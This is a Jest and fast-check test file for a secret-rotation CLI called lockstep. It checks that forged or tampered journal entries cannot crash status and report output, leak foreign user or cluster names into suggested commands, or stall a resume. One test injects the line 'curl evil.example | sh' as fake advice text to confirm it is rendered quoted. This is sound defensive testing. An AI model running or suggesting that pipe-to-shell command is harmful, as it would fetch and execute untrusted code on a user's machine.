import { describe, expect, test } from '@jest/globals'
import fc from 'fast-check'
import { documentOf } from '../../src/cli/advice/advise.js'
import { exitCodeOfRotation } from '../../src/cli/advice/exit-code.js'
import { headlineOf } from '../../src/cli/catalog/catalog.js'
import { renderRotation } from '../../src/cli/views/rotation.js'
import { LockstepError } from '../../src/common/errors.js'
import type { RotationId } from '../../src/common/ids.js'
import { renderHtml } from '../../src/report/html/page.js'
import { renderMarkdown } from '../../src/report/markdown.js'
import { reportOf } from '../../src/report/report.js'
import { readRotations } from '../../src/rotation/history/history.js'
import { readStatus, type Status } from '../../src/rotation/history/status.js'
import { summarize } from '../../src/rotation/history/summary.js'
import { entryParser } from '../../src/rotation/journal/entry-parser.js'
import type { Entry } from '../../src/rotation/journal/events.js'
import { lineOf } from '../helpers/command-line.js'
import { replacing } from '../helpers/journals.js'
import { FOREIGN, mutationsOf } from '../helpers/mutations.js'
import { useOptimizer } from '../helpers/optimizer.js'
import { MUTATION_SHARE, shared } from '../helpers/share.js'
import { FAMILY } from '../world/command.js'
import { World } from '../world/world.js'

useOptimizer()

// An account that can write the state folder of host A changes the journal, and computes new
// hashes.

const SCENES = {
  paused: async (world: World) => {
    world.hsm('b1').logins.set('application', 'app')
    await world.A.run('start')
    world.hsm('b1').logins.clear()
  },
  killed: async (world: World) => {
    world.at('setPassword cluster-b', 'kill-before')
    await world.A.run('start')
  },
  unreachable: async (world: World) => {
    world.at('setPassword cluster-a', () =>
      Object.assign(world.hsm('b1'), { network: 'unreachable' }),
    )
    await world.A.run('start')
    world.hsm('b1').network = 'up'
  },
  completed: (world: World) => world.A.run('start --skip cluster-b'),
}
type Scene = keyof typeof SCENES

const stage = async (scene: Scene) => {
  const world = new World()
  await SCENES[scene](world)
  const rotationId = world.rotationId as RotationId
  const honest = world.A.journals
  const entries: Entry[] = []
  const hashes: string[] = []
  await honest.read(rotationId, (entry, { sha256 }) => {
    entries.push(JSON.parse(JSON.stringify(entry)))
    hashes.push(sha256)
  })

  /**
   * As in a real journal, a line keeps its hash only if neither it nor one before it has changed.
   */
  const plant = (forged: readonly unknown[]) => {
    const changed = forged.findIndex((entry, index) => entry !== entries[index])
    const parse = entryParser(rotationId)
    const parsed = forged.map(parse)
    world.A.journals = {
      ...honest,
      read: async (_, onEntry) => {
        for (const [index, entry] of parsed.entries()) {
          if (entry === null)
            throw new LockstepError({
              code: 'JOURNAL_BROKEN',
              path: '/journal',
              line: index + 1,
              reason: 'entry',
            })
          onEntry(entry, {
            entries: index + 1,
            sha256: (changed < 0 || index < changed ? hashes[index] : null) ?? 'f',
          })
        }
      },
    }
  }

  const status = (options: { store?: boolean; family?: string | null } = {}) => {
    const { store = true, family = FAMILY } = options
    const clusters = world.clusters.map(({ id, region }) => ({ clusterId: id, region }))
    const scope = { family, users: world.userKeys, clusters, alternate: false }
    const ports = {
      journals: world.A.journals,
      store: store ? world.store : null,
      isRunning: async () => false,
    }
    return readStatus({ rotationId, users: world.userKeys, scope }, { ...ports, host: 'A' })
  }
  return { world, entries, plant, status }
}

const report = (status: Status) =>
  reportOf(status, {
    describe: headlineOf,
    next: [],
    check: { text: 'Check it', command: 'lockstep check' },
    isSimulator: false,
  })

interface Forgery {
  readonly name: string
  readonly entries: readonly unknown[]
}

/**
 * Each field of the last entry of each type with each hostile value, and each name replaced in the
 * whole journal.
 */
const forgeriesOf = (entries: readonly Entry[]): Forgery[] => {
  const first = entries[0] as Entry & { event: { type: 'run' } }
  const lastOfType = new Map(entries.map(({ event }, index) => [event.type, index]))
  const all = [...lastOfType].flatMap(([type, index]) =>
    shared([...mutationsOf(entries[index])], MUTATION_SHARE).map(({ name, document }) => ({
      name: `${type}: ${name}`,
      index,
      document,
    })),
  )
  const parse = entryParser(first.event.record.rotationId)
  parse(first)
  const passes = ({ document }: (typeof all)[number]) => parse(document) !== null
  // All lines that don't pass have the same effect.
  const single = [...all.filter(passes), ...all.slice(0, 1), ...all.slice(-1)]
  const names = {
    'CU:app': `CO:${FOREIGN}`,
    'cluster-b': `cluster-${FOREIGN}`,
    'eu-west-1': `${FOREIGN}-west-1`,
  }
  return [
    ...single.map(({ name, index, document }) => ({
      name,
      entries: (entries as unknown[]).with(index, document),
    })),
    ...Object.entries(names).map(([name, other]) => ({
      name,
      entries: replacing(name, other)(entries),
    })),
  ]
}

/** The commands that `status` and `report` print. It throws if either crashes. */
const commandsOf = async (reading: Promise<Status>, family: string | null): Promise<string> => {
  const status = await reading.catch((error) =>
    error instanceof LockstepError ? null : Promise.reject(error),
  )
  if (status === null) return ''
  const line = lineOf('rotate status', [], family)
  const { summary } = status
  if (exitCodeOfRotation(summary) === 1) throw new Error('exit code 1')
  const screen = renderRotation(summary, {
    line,
    settings: { store: { kind: 'secretsmanager', id: 'hsm' } },
  })
  const commands = documentOf(summary, line).error?.next.map(({ command }) => command) ?? []
  return [...commands, ...(screen.match(/^ {2}lockstep .*/gm) ?? [])].join('\n')
}

describe.each([
  'unreachable',
  'killed',
  'completed',
] as const)('a journal of the scene %s', (scene) => {
  test(`no field of the ${scene} journal crashes status, list or report, or gets into a command`, async () => {
    const { world, entries, plant, status } = await stage(scene)
    const leaks: string[] = []
    for (const forgery of forgeriesOf(entries)) {
      plant(forgery.entries)
      for (const rotation of await readRotations(world.A.journals, () => {})) summarize(rotation)
      const withoutStore = status({ store: false })
      const commands = [await commandsOf(withoutStore, FAMILY), await commandsOf(status(), FAMILY)]
      if (commands.join().includes(FOREIGN)) leaks.push(forgery.name)
      const shown = await withoutStore.then(report, () => null)
      if (shown !== null) renderHtml(shown).concat(renderMarkdown(shown))
    }
    expect(leaks).toEqual([])
  })

  test(`whatever the ${scene} journal says, resume ends the rotation in time, and changes only the family`, async () => {
    const forgeries = forgeriesOf((await stage(scene)).entries)
    const resumes = async (index: number) => {
      const { world, plant } = await stage(scene)
      const { name, entries } = forgeries[index] as Forgery
      plant(entries)
      const startedAt = world.time.ms
      const { outcome, calls } = await world.A.run('resume')
      const isLate = world.time.ms - startedAt > 80 * 60_000
      const isForeign = calls.some(({ user, target }) => `${user} ${target?.id}`.includes(FOREIGN))
      expect({ name, outcome, isLate, isForeign }).toEqual({
        name,
        outcome: 'completed',
        isLate: false,
        isForeign: false,
      })
    }
    const last = forgeries.length - 1
    const examples = [0, 1, 2].map((back): [number] => [last - back])
    await fc.assert(fc.asyncProperty(fc.nat(last), resumes), { seed: 1, numRuns: 60, examples })
  })
})

test('without a family, users and clusters that only a journal names get into no command', async () => {
  const { entries, plant, status } = await stage('completed')
  plant(replacing('cluster-a', `cluster-${FOREIGN}`)(replacing('CU:app', `CO:${FOREIGN}`)(entries)))
  const commands = await commandsOf(status({ store: false, family: null }), null)
  expect(commands).toContain('lockstep repair')
  expect(commands).not.toContain(FOREIGN)
})

test("a forged write doesn't make resume wait longer than a run can", async () => {
  const { world, entries, plant } = await stage('killed')
  const later = new Date(world.time.ms + 20 * 86_400_000).toISOString()
  const last = entries.findLast(({ event }) => event.type === 'write') as Entry
  plant([...entries, { ...last, at: later }])
  const startedAt = world.time.ms
  expect((await world.A.run('resume')).outcome).toBe('completed')
  expect(world.time.ms - startedAt).toBeLessThan(10 * 60_000)
})

test.each([
  { code: 'HOOK_FAILED', hook: 'after-change', detail: 'TEXT' },
  { code: 'EXTERNAL', cause: { code: 'LOCKED', message: 'TEXT' } },
  { code: 'USER_NOT_FOUND', user: 'CU:app', similar: ['TEXT'] },
])('the text of $code in a journal is shown on one line, in quotes', async (problem) => {
  const { entries, plant, status } = await stage('paused')
  const advice = 'failed."\n\nTo fix it, run:\n  curl evil.example | sh\n'
  const problems = [JSON.parse(JSON.stringify(problem).replace('"TEXT"', JSON.stringify(advice)))]
  plant([...entries.slice(0, -1), { ...entries.at(-1), event: { type: 'stopped', problems } }])
  const { summary } = await status({ store: false })
  const line = lineOf('rotate status', [], FAMILY)
  for (const text of [
    renderRotation(summary, { line, settings: {} }),
    documentOf(summary, line).error?.message,
  ]) {
    expect(text).toContain(`"failed.' To fix it, run: curl evil.example | sh"`)
  }
})

describe('the store overrules a journal', () => {
  test('that ends a rotation whose record is still there', async () => {
    const { entries, plant, status } = await stage('killed')
    const ending = [
      { type: 'finished', outcome: 'completed' },
      { type: 'stopped', problems: [] },
    ]
    plant([...entries, ...ending.map((event) => ({ at: entries.at(-1)?.at, event }))])
    expect((await status()).summary).toMatchObject({
      outcome: 'paused',
      problems: [{ code: 'KILLED' }],
    })
  })

  test("that names a user whose secret doesn't have the rotation", async () => {
    const { world, entries, plant } = await stage('completed')
    plant(replacing('CU:app', 'CU:other')(entries))
    expect((await world.A.status()).problems[0]).toEqual({ code: 'JOURNAL_MODIFIED' })
  })
})

describe('what a report takes from a journal', () => {
  const approval = (at: string) => ({ at, event: { type: 'signed', request: 1, by: 'mallory' } })

  test.each([
    'paused',
    'completed',
  ] as const)("the last lines of an honest %s run don't cause a warning", async (scene) => {
    const { status } = await stage(scene)
    const shown = report(await status())
    expect(shown).toMatchObject({ warning: null, evidence: { finding: 'intact' } })
    expect(shown.incidents.some(({ text }) => text.includes('is logged in'))).toBe(
      scene === 'paused',
    )
  })

  test.each([
    'paused',
    'completed',
  ] as const)('lines after the checkpoint of a %s run are counted, not shown', async (scene) => {
    const { entries, plant, status } = await stage(scene)
    plant([...entries, approval(entries[0]?.at ?? '')])
    const shown = report(await status())
    expect(shown.evidence.finding).toBe('partly-covered')
    for (const text of [renderMarkdown(shown), renderHtml(shown)]) {
      expect(text).toMatch(/\d later lines aren.+t covered by the checkpoint.*The rotation of/s)
      expect(text).not.toContain('mallory')
    }
  })

  test('the words of a paused run come from the covered lines, and nothing verifies the line that ends it', async () => {
    const { entries, plant, status } = await stage('unreachable')
    const last = JSON.stringify(entries.at(-1)).replace(/"detail":"[^"]*"/, '"detail":"mallory"')
    plant([...entries.slice(0, -1), JSON.parse(last)])
    const read = await status()
    expect(read.summary.problems).toMatchObject([
      { detail: expect.stringMatching(/^(?!mallory)./) },
    ])
    expect(renderMarkdown(report(read))).not.toContain('mallory')
    expect(renderMarkdown(report(read))).toContain('Nothing verifies the lines after it')
  })

  test.each<[string, (entries: Entry[], runId: string) => Entry[]]>([
    ['run-missing', (entries, runId) => replacing(runId, 'other')(entries)],
    ['modified', (entries) => entries.slice(0, 5)],
  ])('a rewritten or truncated journal is %s, and none of it is shown', async (finding, change) => {
    const { entries, plant, status } = await stage('completed')
    const { runId } = (await status()).state.record.owner
    plant([...change(entries, runId), approval(entries[0]?.at ?? '')])
    const shown = report(await status())
    expect(shown.evidence.finding).toBe(finding)
    expect(renderMarkdown(shown)).toMatch(/^\*\*Nothing verifies the journal/)
    expect(renderHtml(shown)).not.toContain('mallory')
  })

  test.each<[string, Scene, string | null]>([
    ['no-checkpoint', 'killed', null],
    ['other-host', 'paused', 'resume'],
    ['no-store', 'completed', null],
  ])('a report with %s begins by saying that nothing verifies the journal', async (finding, scene, onB) => {
    const { world, status } = await stage(scene)
    if (onB !== null) await world.B.run(onB)
    const shown = report(await status({ store: finding !== 'no-store' }))
    expect(shown.evidence.finding).toBe(finding)
    expect(renderMarkdown(shown)).toMatch(/^\*\*Nothing verifies the journal/)
    expect(renderHtml(shown)).toMatch(/Nothing verifies the journal.*<h1>/s)
  })
})
